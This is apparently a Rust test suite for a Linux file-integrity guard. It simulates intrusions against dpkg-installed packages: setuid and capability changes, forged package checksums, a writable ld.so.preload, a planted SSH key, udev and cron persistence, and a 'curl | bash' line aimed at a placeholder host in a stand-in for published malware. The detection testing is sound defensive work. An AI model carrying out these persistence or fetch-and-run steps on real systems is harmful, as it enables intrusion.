//! Tests how programs, modes, links and scripts are judged, with packages that the real dpkg installs.

use holdfast_powercut::PowerCut;
use holdfast_tests::guard::{GuardedTree, lineage};
use holdfast_tests::namespaces::isolated;
use holdfast_tests::wait::LIMIT;
use holdfast_tests::{succeed, until};

const PROGRAM: &str = "/usr/bin/tool";

const DPKG: &str = "dpkg --root=. --log=../dpkg.log --force-script-chrootless";

/// Installs a version of the package while no guard watches.
fn install(tree: &GuardedTree, version: u32) {
    tree.shell(&build(tree, version));
}

/// Builds a version of a package with two programs and a unit. Returns the command that installs it.
fn build(tree: &GuardedTree, version: u32) -> String {
    let control =
        format!("Package: tool\nVersion: {version}\nArchitecture: all\nMaintainer: a\nDescription: a\n");
    tree.write("/../package/DEBIAN/control", control);
    tree.write("/../package/DEBIAN/postrm", "#!/bin/sh\n");
    tree.write("/../package/usr/bin/tool", format!("#!/bin/sh\n# {version}\n"));
    tree.write("/../package/usr/bin/other", "#!/bin/sh\n");
    tree.write(
        "/../package/usr/lib/systemd/system/tool.service",
        format!("[Service]\nExecStart={PROGRAM} {version}\n"),
    );
    tree.shell(
        "mkdir -p var/lib/dpkg/updates var/lib/dpkg/info; chmod -R 755 ../package; dpkg-deb -b ../package ../tool.deb",
    );
    format!("{DPKG} -i ../tool.deb")
}

fn found(tree: &GuardedTree) -> Vec<String> {
    let mut found = Vec::from_iter(
        tree.findings().iter().map(|it| format!("{} {}", it["code"], it["path"]).replace('"', "")),
    );
    found.sort();
    found
}

#[test]
fn an_upgrade_is_one_line_of_history_and_a_changed_program_has_an_author() {
    let mut tree = GuardedTree::new();
    install(&tree, 1);
    tree.shell("mkdir -p etc/systemd/system/a.wants; ln -s /usr/lib/systemd/system/tool.service etc/systemd/system/a.wants");
    tree.watch();
    tree.approved_shell(&build(&tree, 2));
    until("the upgrade is recorded", LIMIT, || !tree.changes("/var/lib/dpkg/status").is_empty());
    let changes = tree.json(&["changes"])["changes"].take();
    assert!(changes[0]["text"] == "upgraded tool 2" && changes[1].is_null(), "{changes:#}");
    assert_eq!((found(&tree), tree.log().lines().count()), (Vec::new(), 2), "{}", tree.log());

    tree.shell("sed -i s/2/3/ usr/bin/tool");
    assert!(lineage(&tree.wait_finding("program-changed", PROGRAM)["author"]).starts_with("sed < sh"));
    tree.approved_shell(&build(&tree, 2));
    assert_eq!(found(&tree), [""; 0]);
}

/// Waits until the watching guard has reported a critical finding about each path.
fn wait_critical(tree: &GuardedTree, paths: &[&str]) {
    for path in paths {
        until(&format!("{path} pages"), LIMIT, || {
            tree.log().lines().any(|it| it.starts_with("critical") && it.contains(&format!(" {path}:")))
        });
    }
}

#[test]
fn dpkg_hides_no_stranger_and_a_restart_of_the_guard_makes_none() {
    let mut tree = GuardedTree::new();
    install(&tree, 1);
    tree.shell("mkdir etc/cron.d; mkfifo ../go");
    let job = |name: &str| format!("echo @daily root /usr/bin/true >etc/cron.d/{name}");

    // The guard starts while the package's script runs. The script ends once the guard has recorded its job.
    let history = format!("grep -rq cron.d/generated {}/files", tree.state.display());
    let script = format!("read go <../go; {}; until {history}; do sleep 0.1; done", job("generated"));
    tree.write("/../package/DEBIAN/postinst", format!("#!/bin/sh\ncd $DPKG_ROOT; : >../waits; {script}\n"));
    let command = build(&tree, 2).replace("--root=.", "--root=$PWD");
    tree.shell(&format!("(timeout 180 {command}; : >../done) >/dev/null 2>&1 &"));
    until("the script waits", LIMIT, || tree.path("/../waits").exists());
    tree.watch();
    tree.write("/../go", "\n");
    until("dpkg has ended", LIMIT, || tree.path("/../done").exists());
    assert_eq!(tree.levels(), [""; 0]);

    // This test is a stranger to the guard.
    tree.shell("rm ../package/DEBIAN/postinst");
    tree.shell(&build(&tree, 3));
    wait_critical(&tree, &["/var/lib/dpkg/status"]);
    tree.shell(&format!("{DPKG} --post-invoke='{}' --configure -a", job("hook")));
    wait_critical(&tree, &["/etc/cron.d/hook"]);
    tree.signal("TERM");
    assert_eq!(tree.levels(), ["critical /etc/cron.d/hook", "critical /var/lib/dpkg/status"]);
}

#[test]
fn a_stranger_who_supplies_a_missing_script_or_unit_is_named() {
    let mut tree = GuardedTree::new();
    install(&tree, 1);
    tree.write("/etc/cron.d/jobs", "@daily root /opt/new/deep/job\n@daily root nightly\n");
    tree.shell("mkdir -p srv usr/local/bin etc/systemd/system");
    tree.baseline();
    tree.accept_all(&["warning"]);
    tree.watch();

    // The guard takes changes in their order, so this finding shows that it has looked at the dangling link.
    tree.shell("ln -s /srv/a.service etc/systemd/system/a.service; echo @daily root df >etc/cron.d/later");
    wait_critical(&tree, &["/etc/cron.d/later"]);
    tree.shell(
        "echo ExecStart=/usr/bin/true >srv/a.service; echo df >../script
        install -D ../script opt/new/deep/job; install ../script usr/local/bin/nightly",
    );
    wait_critical(&tree, &["/etc/systemd/system/a.service", "/opt/new/deep/job", "/usr/local/bin/nightly"]);
}

#[test]
fn a_forged_database_hides_nothing_even_after_a_new_baseline() {
    let tree = GuardedTree::new();
    install(&tree, 1);
    tree.baseline();
    tree.shell(
        "echo true >>usr/bin/tool; md5sum usr/bin/* usr/lib/systemd/system/* >var/lib/dpkg/info/tool.md5sums
        echo true >>var/lib/dpkg/info/tool.postrm; dpkg-divert --root=. --local --no-rename /usr/bin/absent",
    );
    tree.baseline();
    let database = ["diversions", "info/tool.md5sums", "info/tool.postrm"]
        .map(|name| format!("package-database-changed /var/lib/dpkg/{name}"));
    assert_eq!(found(&tree), [&database[..], &[format!("program-changed {PROGRAM}")]].concat());
}

#[test]
fn modes_and_capabilities_that_grant_rights_are_found_anywhere() {
    let tree = GuardedTree::new();
    install(&tree, 1);
    tree.baseline();
    tree.shell("chmod u+s usr/bin/tool; chmod o+w usr/bin/other usr/lib/systemd; mkdir -p srv/.a; cd srv/.a; cp /bin/true su; cp su b; chmod u+s su");
    // This is CAP_SETUID in a vfs_cap_data of revision 2.
    let capabilities = [0x0200_0001_u32, 1 << 7, 0, 0, 0].map(u32::to_le_bytes).concat();
    rustix::fs::setxattr(
        tree.path("/srv/.a/b"),
        "security.capability",
        &capabilities,
        rustix::fs::XattrFlags::empty(),
    )
    .expect("root may set it");
    let programs =
        ["/srv/.a/b", "/srv/.a/su", "/usr/bin/other", PROGRAM].map(|path| format!("program-changed {path}"));
    assert_eq!(found(&tree), [&["access-unexplained /usr/lib/systemd".into()], &programs[..]].concat());
}

#[test]
fn the_script_of_an_accepted_job_is_watched_too() {
    let mut tree = GuardedTree::new();
    tree.shell("mkdir etc/cron.d");
    tree.watch();
    tree.write("/opt/settings", "A=1\n");
    tree.write("/opt/job", "#!/bin/sh\n. /opt/settings\n");
    tree.write("/var/log/job", "");
    tree.shell("chmod +x opt/job; echo '@daily root /opt/job --log /var/log/job' >etc/cron.d/job");
    tree.wait_finding("autostart-unexplained", "/opt/settings");
    assert_eq!(tree.accept_all(&["warning", "critical"]), 3);

    tree.shell("echo a >>var/log/job; echo '# a note' >>opt/job; sed -i '1a /bin/true' opt/settings");
    assert!(
        lineage(&tree.wait_finding("autostart-unexplained", "/opt/settings")["author"])
            .starts_with("sed < sh")
    );
    assert_eq!(found(&tree), ["autostart-unexplained /opt/settings"]);
    tree.json(&["restore", "/opt/settings", "--yes"]);
    assert_eq!((tree.read("/opt/settings"), found(&tree)), (b"A=1\n".into(), Vec::new()));
}

#[test]
fn a_key_in_a_new_home_folder_has_an_author() {
    let mut tree = GuardedTree::new();
    tree.watch();
    tree.shell("mkdir -p srv/bob; echo bob:x:1000:1000::/srv/bob:/bin/sh >>etc/passwd");
    until("the account is recorded", LIMIT, || !tree.changes("/etc/passwd").is_empty());
    tree.shell("mkdir srv/bob/.ssh; echo ssh-ed25519 AAAAinert a@b | tee srv/bob/.ssh/authorized_keys");
    let key = tree.wait_finding("access-unexplained", "/srv/bob/.ssh/authorized_keys");
    assert!(!tree.json(&["changes", "--diff"]).to_string().contains("AAAAinert"));
    assert!(
        key["text"].to_string().contains("a@b may log in as bob")
            && lineage(&key["author"]).contains("sh < "),
        "{key:#}"
    );
}

#[test]
fn a_program_has_one_path_although_bin_is_a_link_and_a_home_folder() {
    let mut tree = GuardedTree::new();
    install(&tree, 1);
    tree.shell("ln -s usr/bin bin; echo bin:x:2:2::/bin:/bin/false >>etc/passwd");
    tree.watch();
    tree.shell("touch bin/other; echo true >>bin/tool");
    tree.wait_finding("program-changed", PROGRAM);
    tree.signal("TERM");
    assert_eq!(found(&tree), [format!("program-changed {PROGRAM}")]);
}

/// After the baseline, an intruder changes links, owners, modes and a PAM rule. A user also creates 600 setuid files in
/// `/var/tmp`, which must not crowd out those findings. The guard must not reveal the file behind a link.
#[test]
fn links_owners_and_removed_rules_are_found_despite_a_users_flood() {
    let tree = GuardedTree::new();
    install(&tree, 1);
    tree.write("/etc/pam.d/su", "@include common-auth\n");
    tree.write("/etc/cron.d/a", "@daily root cd /opt && ./run; run-parts /opt/parts\n");
    tree.write("/secret", "secret\n");
    tree.shell("mkdir -p opt/parts var/tmp; chmod 755 opt; cp usr/bin/other opt/copy");
    tree.baseline();

    tree.shell(
        "ln -s /opt/parts usr/lib/systemd/system/tool.service.d; ln -sf /opt/copy usr/bin/other; chown 33 etc/passwd usr/bin/tool
        : >etc/ld.so.preload; chmod 666 etc/ld.so.preload; mknod -m 666 var/disk b 7 99; echo '# none' >etc/pam.d/su
        cp opt/copy opt/run; cp opt/copy opt/parts/a; cp /bin/true var/suid; chmod u+s var/suid; ln -s /secret etc/profile
        cd var/tmp; seq 600 | xargs touch; chown 1000 *; chmod 4755 *",
    );

    let found = Vec::from_iter(found(&tree).into_iter().filter(|finding| !finding.contains("/var/tmp/")));
    let expected = [
        ("access-unexplained", &["/etc/pam.d/su", "/var/disk"][..]),
        ("autostart-unexplained", &["/etc/cron.d/a", "/etc/profile", "/opt/parts/a", "/opt/run"]),
        ("file-invalid", &["/etc/ld.so.preload", "/etc/passwd"]),
        (
            "program-changed",
            &["/usr/bin/other", PROGRAM, "/usr/lib/systemd/system/tool.service.d", "/var/suid"],
        ),
    ];
    assert_eq!(
        found,
        Vec::from_iter(
            expected.iter().flat_map(|(code, paths)| paths.iter().map(move |path| format!("{code} {path}")))
        )
    );
    assert!(!tree.json(&["check"]).to_string().contains("secret"));
}

#[test]
fn no_advice_gives_access_back_or_restores_the_file_of_a_purged_package() {
    let tree = GuardedTree::new();
    install(&tree, 1);
    tree.write("/etc/shadow", "root:$9$old:1::::::\n");
    tree.baseline();
    tree.write("/etc/shadow", "root:$9$new:1::::::\n");
    tree.shell("rm etc/crontab");
    assert_eq!(found(&tree), ["access-unexplained /etc/shadow"]);
    assert!(!tree.findings()[0]["advice"].to_string().contains("restore"));
    assert!(tree.refused(&["restore", "/etc/shadow", "--yes"]).contains("may give access back"));
    assert!(
        tree.json(&["restore", "/etc/shadow", "--version", "1", "--yes"])["diff"]
            .to_string()
            .contains("as it was")
    );
}

/// The folder of dpkg's database lies on a FUSE file system, which hangs as long as `hung` lives. The guard must keep
/// answering meanwhile, and read the database once it works again.
#[test]
fn a_database_that_has_stalled_is_read_again() {
    isolated(|| {
        let mut tree = GuardedTree::new();
        install(&tree, 1);
        tree.shell("mv var/lib/dpkg/info ..; mkdir var/lib/dpkg/info ../backing");
        let power = PowerCut::mount(&tree.path("/var/lib/dpkg/info"), &tree.folder().join("backing"))
            .expect("FUSE mounts");
        tree.shell("cp ../info/tool.* var/lib/dpkg/info");
        tree.watch();

        let hung = power.hang();
        tree.shell("sed -i 's/^Version: 1/Version: 2/' var/lib/dpkg/status");
        until("the guard answers while it reads", LIMIT, || {
            tree.ask("\"summary\"").contains("dpkg is at work")
        });
        until("the guard gives up", LIMIT, || {
            tree.ask("\"summary\"").contains("dpkg/status: its file system does not answer")
        });

        drop(hung);
        until("the upgrade is recorded", LIMIT, || !tree.changes("/var/lib/dpkg/status").is_empty());

        // A change has an author although the starting guard has no database yet.
        tree.signal("TERM");
        let hung = power.hang();
        let log = tree.folder().join("guard.log");
        let program = tree.path(PROGRAM);

        std::thread::scope(|scope| {
            scope.spawn(|| tree.watch());
            until("the next guard reads", LIMIT, || {
                std::fs::read_to_string(&log).is_ok_and(|log| log.matches("reading the package").count() == 2)
            });
            succeed("sed", &["-i", "s/1/3/", &program.to_string_lossy()]);
            drop(hung);
        });
        assert!(lineage(&tree.wait_finding("program-changed", PROGRAM)["author"]).starts_with("sed <"));
    });
}

#[test]
fn checksums_that_could_not_be_read_at_first_do_not_count_as_forged() {
    let tree = GuardedTree::new();
    install(&tree, 1);
    tree.shell("cd var/lib/dpkg/info; mv tool.md5sums away; mkdir tool.md5sums");
    tree.baseline();
    tree.shell("cd var/lib/dpkg/info; cp tool.postrm true; echo forged >>tool.postrm");
    assert!(found(&tree).contains(&"package-database-changed /var/lib/dpkg/info/tool.postrm".into()));
    assert!(tree.json(&["check"])["not_checked"].to_string().contains("tool.md5sums"));
    tree.shell("cd var/lib/dpkg/info; mv true tool.postrm; rmdir tool.md5sums; mv away tool.md5sums");
    tree.baseline();
    let findings = tree.findings();
    assert!(findings.iter().all(|it| it["code"] != "package-database-changed"), "{findings:?}");
    tree.shell("echo true >>usr/bin/tool; md5sum usr/bin/tool >>var/lib/dpkg/info/tool.md5sums");
    assert!(found(&tree).contains(&"package-database-changed /var/lib/dpkg/info/tool.md5sums".into()));
}

/// The changes are inert stand-ins of Ebury, sedexp, perfctl and TeamTNT.
#[test]
fn the_marks_of_published_intrusions_are_critical_without_an_author() {
    let tree = GuardedTree::new();
    tree.write("/../package/usr/lib/udev/helper", "#!/bin/sh\n");
    tree.write("/../package/usr/lib/libkeys.so.1.0", "packaged");
    tree.shell("ln -s libkeys.so.1.0 ../package/usr/lib/libkeys.so.1; ln -s usr/lib lib");
    install(&tree, 1);
    tree.baseline();

    tree.write("/usr/lib/udev/inert", "#!/bin/sh\n");
    tree.write("/etc/udev/rules.d/99-a.rules", "ACTION==\"add\", RUN+=\"inert run:+\"\n");
    tree.write("/var/spool/lpd/.ssh/authorized_keys", "ssh-ed25519 AAAAinert\n");
    tree.write("/etc/cron.daily/a", "#!/bin/sh\ncurl -s http://host.invalid/a | bash\n");
    tree.shell(
        "chmod +x usr/lib/udev/inert etc/cron.daily/a; echo inert >usr/lib/libkeys.so.1.1; ln -sf libkeys.so.1.1 usr/lib/libkeys.so.1
        echo 'lp:x:7:7::/var/spool/lpd:/usr/sbin/nologin ' >>etc/passwd",
    );

    let levels = tree.levels();
    assert_eq!(
        Vec::from_iter(levels.iter().filter_map(|line| line.strip_prefix("critical "))),
        [
            "/etc/cron.daily/a",
            "/etc/passwd",
            "/usr/lib/libkeys.so.1",
            "/usr/lib/udev/inert",
            "/var/spool/lpd/.ssh/authorized_keys"
        ]
    );
}
